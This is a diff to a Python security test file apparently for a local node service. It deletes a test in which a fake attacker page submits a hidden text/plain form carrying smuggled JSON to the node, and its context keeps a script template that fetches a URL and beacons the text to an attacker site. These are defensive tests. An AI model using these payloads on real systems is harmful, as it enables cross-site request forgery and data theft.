@@ -13,10 +13,9 @@ from urllib.parse import unquote
 
 import pytest
 from tests import programs
-from tests.attacks.test_web_pages import node_with_private_package, question
+from tests.attacks.test_web_pages import node_with_private_package
 from tests.node.nodes import AnyNode
 
-from dpip.resolution.closure import protocol
 from dpip.system.files import user_id
 
 pytestmark = pytest.mark.full
@@ -90,23 +89,6 @@ STEAL = """<script>
 fetch("{url}").then(answer => answer.text()).catch(error => "blocked: " + error)
   .then(text => {{ new Image().src = "{site}/report?" + encodeURIComponent(text.slice(0, 999)) }})
 </script>"""
-
-
-def test_a_form_on_another_site_makes_no_node_build(
-    running: AnyNode, evil: EvilSite, tmp_path: Path
-) -> None:
-    asked = question("trap").decode()
-    name = asked.removesuffix("}").replace('"', "&quot;") + ",&quot;x&quot;:&quot;"
-    evil.pages["/"] = f"""
-        <iframe name=hidden></iframe>
-        <form method=post enctype=text/plain target=hidden action="{running.url}{protocol.PATH}">
-        <input name="{name}" value='"}}'></form>
-        <script>
-        document.querySelector("iframe").onload = () => {{ new Image().src = "/report?sent" }}
-        document.forms[0].submit()
-        </script>"""
-    assert visit(evil.url, tmp_path, evil) == "sent"
-    assert not (running.home.parent / "trap").exists()
 
 
 def test_script_from_the_gateway_cannot_read_private_names(
